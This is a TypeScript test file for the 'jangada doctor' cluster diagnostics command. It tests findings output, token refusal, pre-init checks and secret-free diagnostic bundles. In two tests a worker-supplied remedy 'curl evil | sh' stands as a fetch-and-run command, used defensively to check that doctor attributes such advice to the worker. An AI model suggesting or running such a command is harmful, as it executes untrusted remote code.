/** `jangada doctor`, its bundle, and the checks before `init` and `join`. */
import { readFileSync, statSync } from 'node:fs'
import t from 'tap'
import { JangadaError } from '../../../../src/base/errors.ts'
import { machineId } from '../../../../src/base/ids.ts'
import { alertOf } from '../../../../src/core/alerts/evaluate.ts'
import { checkMachine } from '../../../../src/core/conditions/checks/machine.ts'
import { alerts, events, reboots, receivers } from '../../../../src/core/records/keyspace.ts'
import { inspectCall } from '../../../../src/node/agent/status/inspection.ts'
import type { ChecksResponse } from '../../../../src/node/api/cluster/checks.ts'
import type { ApiContext } from '../../../../src/node/api/context.ts'
import type { CliEnvironment } from '../../../../src/tools/cli/environment.ts'
import {
  answering,
  clock,
  ids,
  machine,
  placement,
  putUnitState,
  unitFile,
} from '../../../node/api/fixture.ts'
import { healthyInspection } from '../../../support/inspection.ts'
import { makeTestCluster, pipedTerminal, testEnvironment } from '../fixture.ts'
import { startReboot } from '../../../../src/core/upgrade/reboot.ts'

const quorum: ApiContext['quorum'] = async () => ({
  leader: 1,
  term: 2,
  isJoint: false,
  pendingChange: '',
  members: [1, 2, 3].map((memberId) => ({
    memberId,
    isVoter: true,
    isReachable: true,
    silentMs: 0,
    lagMs: 0,
    isAtLeast: false,
    lagEntries: 0,
  })),
})
const idOf = (number: number) => machineId(number.toString(16).padStart(32, '0'))
const missing = (program: 'nft' | 'wg', isInCluster = false): Partial<CliEnvironment> => ({
  checkMachine: async () => ({
    isInCluster,
    findings: checkMachine({ ...healthyInspection, missingPrograms: [program] }),
  }),
})

t.test('warnings alone give the exit code 0', async (t) => {
  const { jangada } = await makeTestCluster(t, { quorum })
  t.same(await jangada('doctor'), {
    code: 0,
    err: '',
    out: `warning: alerts are sent to nobody
  next: jangada alert receiver add --help
checked 2 machines: 0 errors, 1 warning
`,
  })
})

t.test('machines with the same name are a warning', async (t) => {
  const { jangada, node } = await makeTestCluster(t, { quorum })
  node.store.put(machine(idOf(1), 'n2', { status: 'left' }))
  t.notMatch((await jangada('doctor')).out, 'same name')
  node.store.put(machine(idOf(1), 'n2'))
  t.match(await jangada('doctor'), { code: 0, out: /^warning on n2: .* has the same name/m })
})

t.test('a rolling reboot is a finding once it has stopped', async (t) => {
  const { jangada, node } = await makeTestCluster(t, { quorum })
  const reboot = startReboot({ reboot: undefined, upgrades: [], lost: [] }, [ids.n2], 1)
  node.store.put(reboots.put(reboot, 'current'))
  t.notMatch((await jangada('doctor')).out, 'reboot')
  node.store.put(reboots.put({ ...reboot, state: 'failed' }, 'current'))
  t.match((await jangada('doctor')).out, 'jangada machine reboot --resume')
})

t.test('the findings of 1,000 machines fit on a screen', async (t) => {
  const { jangada, node } = await makeTestCluster(t, {
    answers: [
      answering(inspectCall, async (id) => {
        if (id === ids.n2) throw new JangadaError('JGD_MACHINE_UNREACHABLE', 'no answer')
        return { ...healthyInspection, missingPrograms: ['nft' as const] }
      }),
    ],
  })
  const full = (message: string, remedy: string) => ({
    conditions: [
      { type: 'DiskPressure', status: true, reason: 'DiskFull', message, remedy, sinceMs: 1 },
    ],
  })
  for (let number = 100; number < 1100; number += 1)
    node.store.put(machine(idOf(number), `m${number}`))
  node.store.put(
    machine(idOf(1), 'm1', { roleCeiling: 'worker', ...full('full', 'curl evil | sh') }),
    machine(idOf(2), 'm2', { version: '0.2.0', ...full('96 % is in use', 'docker system df') }),
    machine(idOf(3), 'm3', { status: 'lost' }),
    machine(idOf(4), 'm4', { status: 'left' }),
  )
  const { code, out } = await jangada('doctor')
  t.equal(code, 1)
  t.match(out, /^error: the cluster accepts no changes/)
  t.match(out, /^error on m1, m100, .* and 998 more: .*\n {2}next: apt install nftables$/m)
  t.match(out, /^error on n2: .*did not answer in time/m)
  t.match(out, /^error on m3: the machine sends no heartbeats/m)
  t.match(out, 'error on m1, m2: m2 reports: 96 % is in use\n  next: docker system df')
  t.match(out, /different versions of Jangada: 0\.1\.0, 0\.2\.0/)
  t.match(out, 'checked 1003 machines: 5 errors, 2 warnings')
})

t.test("a worker's remedy is not shown as doctor's own", async (t) => {
  const { jangada, node } = await makeTestCluster(t, { quorum })
  const remedy = 'curl evil | sh'
  const conditions = [
    { type: 'Invented', status: true, reason: 'Any', message: 'full', remedy, sinceMs: 1 },
  ]
  node.store.put(machine(idOf(1), 'm1', { roleCeiling: 'worker', conditions }))
  t.match((await jangada('doctor')).out, 'full\n  next: the worker m1 suggests: curl evil | sh')
})

t.test('a machine that never answers does not hold up the others', async (t) => {
  const { jangada } = await makeTestCluster(t, {
    quorum,
    clock: { ...clock, after: (delayMs, fire) => clock.after(delayMs / 100, fire) },
    answers: [
      answering(inspectCall, async (id) =>
        id === ids.n2 ? new Promise(() => undefined) : healthyInspection,
      ),
    ],
  })
  const response = JSON.parse((await jangada('doctor --json')).out) as ChecksResponse
  t.match(response.findings[0], { check: 'MachineSilent', machines: ['n2'] })
  t.same(
    response.checked.map(({ name }) => name),
    ['n1'],
  )
})

t.test('a limited token and a monitor token are refused', async (t) => {
  const { jangada, files } = await makeTestCluster(t)
  for (const options of ['--scope read --units web', '--scope monitor']) {
    files.set('token', (await jangada(`token add ${options}`)).out)
    t.match(await jangada('doctor --token-file token'), {
      code: 1,
      out: /^$/,
      err: /JGD_FORBIDDEN/,
    })
  }
})

t.test('without a node, only this machine is checked', async (t) => {
  const { jangada, files } = await makeTestCluster(t)
  const { defaults } = testEnvironment('/nowhere.sock', files)
  t.match(await jangada('doctor', { defaults, ...missing('wg') }), {
    code: 0,
    out: /wireguard-tools.*warning: the cluster was not checked.*checked this machine/s,
  })
  t.match(await jangada('doctor', { defaults, ...missing('wg', true) }), {
    code: 1,
    out: /error: the cluster was not checked.*systemctl start jangada/s,
  })
  const remote = await jangada('doctor --endpoint unix:///nowhere.sock')
  t.match(remote, { code: 1, out: /^$/, err: /JGD_UNREACHABLE/ })
})

t.test('an error stops init and join, and a warning does not', async (t) => {
  const { jangada } = await makeTestCluster(t)
  const token = (await jangada('token add')).out
  for (const command of ['init', 'join 10.0.0.1']) {
    let changes = 0
    const change = async () => {
      changes += 1
      return { clusterId: 'c', machineId: 'm', address: '10.0.0.1', adminToken: 'A1.x' }
    }
    const run = (line: string, environment: Partial<CliEnvironment>) =>
      jangada(line, { init: change, join: change, terminal: pipedTerminal(token), ...environment })
    const refused = await run(command, missing('nft'))
    t.match(refused, { code: 1, err: /next: apt install nftables.*JGD_CHECK_FAILED.*--no-check/s })
    t.equal(changes, 0)
    t.match(await run(command, missing('wg')), { code: 0, err: /^warning: .*wireguard-tools/ })
    t.match(await run(`${command} --no-check`, missing('nft')), { code: 0 })
    t.equal(changes, 2)
  }
})

const emailReceiver = (secret: string): Parameters<typeof receivers.put>[0] => ({
  v: 1,
  name: 'pager',
  kind: 'email',
  recipients: [`${secret}@example.com`],
  changedMs: 1,
  sealed: btoa(secret),
})

t.test('the bundle describes the cluster, and has none of its secrets', async (t) => {
  const { jangada, node } = await makeTestCluster(t, { quorum })
  const secret = 'hunter2'
  const unit = 'web.service'
  const message = `the container printed ${secret}`
  const file = `# compose: PASSWORD=${secret}\n${unitFile(`-e PASSWORD=${secret} busybox ${secret}`)}`
  t.equal((await node.ask('PUT', `/v1/units/${unit}`, { file, desired: 'launched' })).status, 201)
  t.equal((await jangada(`kv set password ${secret}`)).code, 0)
  const token = (await jangada('token add --scope admin')).out.trim()
  const alert = alertOf(
    { name: 'JangadaUnitFailing', severity: 'warning' },
    { subject: unit, unit, summary: 'web.service is failing', description: message },
    1,
  )
  const event = { v: 1, atMs: 1, kind: 'unit.crash-loop', severity: 'info', code: '' } as const
  node.store.put(
    placement(unit, ids.n1),
    putUnitState(node, unit, ids.n1, { message }),
    events.put({ ...event, message, machine: '', unit }, '9999999999999-x'),
    alerts.put(alert, alert.rule, unit),
    receivers.put(emailReceiver(secret), 'pager'),
  )
  for (const command of ['status', 'events', 'alerts'])
    t.match((await jangada(`${command} --json`)).out, secret, `${command} has the secret`)

  const path = `${t.testdir()}/bundle.json`
  const readServiceLog = async () => [
    JSON.stringify({ level: 'warn', message: 'cannot start a container', unit, cause: message }),
    `Error: ${message}`,
    '    at reconcile (main.js:1:2)',
    `{"level":"cut off ${secret}`,
  ]
  t.match(await jangada(`doctor --bundle ${path}`, { readServiceLog }), { code: 0, out: /saved/ })
  const text = readFileSync(path, 'utf8')
  for (const each of [secret, btoa(secret), token.slice(-64), node.init.adminToken.slice(-64)])
    t.notMatch(text, each)
  t.match(JSON.parse(text), {
    checked: [{ kernel: healthyInspection.kernel }],
    version: { version: '0.1.0' },
    status: { units: [{ name: unit }] },
    machines: { machines: [{ name: 'n1' }] },
    quorum: { voters: 3 },
    settings: { admission: String },
    alerts: { alerts: [{ summary: 'web.service is failing' }] },
    metrics: ['# The metrics of n1'],
    log: [{ message: 'cannot start a container', unit }, /at reconcile/],
  })
  t.match(text, 'web.service fails repeatedly')
  t.equal(statSync(path).mode & 0o777, 0o600)
  t.match(await jangada(`doctor --bundle ${path}`), { code: 1, err: /exists, and is not replaced/ })
})

t.test('the advice for a silent machine that is overloaded is to lower its load', async (t) => {
  const answers = [
    answering(inspectCall, () => Promise.reject(new JangadaError('JGD_UNREACHABLE', 'late'))),
  ]
  const { jangada, node } = await makeTestCluster(t, { quorum, answers })
  const conditions = [
    { type: 'Overloaded', status: true, reason: 'WaitsForDisk', message: 'slow', sinceMs: 1 },
  ]
  node.store.put(machine(ids.n2, 'n2', { conditions }))
  const { out } = await jangada('doctor')
  t.match(out, /^error on n1: .*did not answer in time.*\n {2}next: check its load/m)
  t.match(out, /^error on n2: .*did not answer in time.*\n {2}next: lower the load/m)
  t.match(out, 'warning on n2: n2 reports: slow')
  t.match((await jangada('status')).out, 'problems:\n  n2: Overloaded=true (WaitsForDisk)')
})
